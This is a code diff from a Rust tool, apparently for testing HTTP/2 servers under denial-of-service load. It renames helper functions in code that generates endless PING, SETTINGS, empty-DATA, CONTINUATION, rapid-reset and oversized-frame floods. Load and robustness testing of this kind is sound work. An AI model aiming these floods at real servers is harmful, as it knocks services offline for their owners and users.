@@ -35,11 +35,11 @@ pub(super) type PieceGenerator = Box<dyn FnMut() -> Vec<u8>>;
 pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
     let mut begin = handshake(WINDOW_BYTES);
     let again: PieceGenerator = match attack {
-        Attack::Pings => the_same(&frame(PING, 0, 0, &[7; 8])),
-        Attack::Settings => the_same(&frame(SETTINGS, 0, 0, &[0, 3, 0, 0, 0, 100])),
+        Attack::Pings => repeating(&frame(PING, 0, 0, &[7; 8])),
+        Attack::Settings => repeating(&frame(SETTINGS, 0, 0, &[0, 3, 0, 0, 0, 100])),
         Attack::EmptyData => {
             begin.extend(frame(HEADERS, END_HEADERS, 1, &call_headers(streaming(port))));
-            the_same(&frame(DATA, 0, 1, &[]))
+            repeating(&frame(DATA, 0, 1, &[]))
         }
 
         Attack::Continuation => {
@@ -47,7 +47,7 @@ pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
             // Every second frame is empty. The others begin a header that is never indexed.
             let mut field = Vec::new();
             literal(&mut field, b"a", b"");
-            the_same(&[frame(CONTINUATION, 0, 1, &[]), frame(CONTINUATION, 0, 1, &field)].concat())
+            repeating(&[frame(CONTINUATION, 0, 1, &[]), frame(CONTINUATION, 0, 1, &field)].concat())
         }
 
         Attack::RapidReset => {
@@ -78,7 +78,7 @@ pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
         _ => {
             begin.extend(frame(HEADERS, END_HEADERS, 1, &call_headers(streaming(port))));
             begin.extend(header(0x00ff_ffff, DATA, 0, 1));
-            the_same(&[0; 1024])
+            repeating(&[0; 1024])
         }
     };
 
@@ -86,7 +86,7 @@ pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
 }
 
 /// Repeats the same bytes.
-fn the_same(one: &[u8]) -> PieceGenerator {
+fn repeating(one: &[u8]) -> PieceGenerator {
     let piece = one.repeat(PIECE_BYTES.div_ceil(one.len()));
     Box::new(move || piece.clone())
 }
@@ -117,16 +117,16 @@ pub(super) async fn endless(
     let (read, write) = stream.into_split();
     tokio::select! {
         read = discard(read) => read,
-        written = pour(crowd, write, begin, again) => written,
+        written = write_forever(crowd, write, begin, again) => written,
     }
 }
 
 /// Sends the same bytes until the server ends the connection.
 pub(super) async fn flood(crowd: &AttackState, stream: TcpStream, begin: &[u8], again: &[u8]) -> io::Result<()> {
-    endless(crowd, stream, begin.to_vec(), the_same(again)).await
+    endless(crowd, stream, begin.to_vec(), repeating(again)).await
 }
 
-async fn pour(
+async fn write_forever(
     crowd: &AttackState,
     mut write: OwnedWriteHalf,
     begin: Vec<u8>,
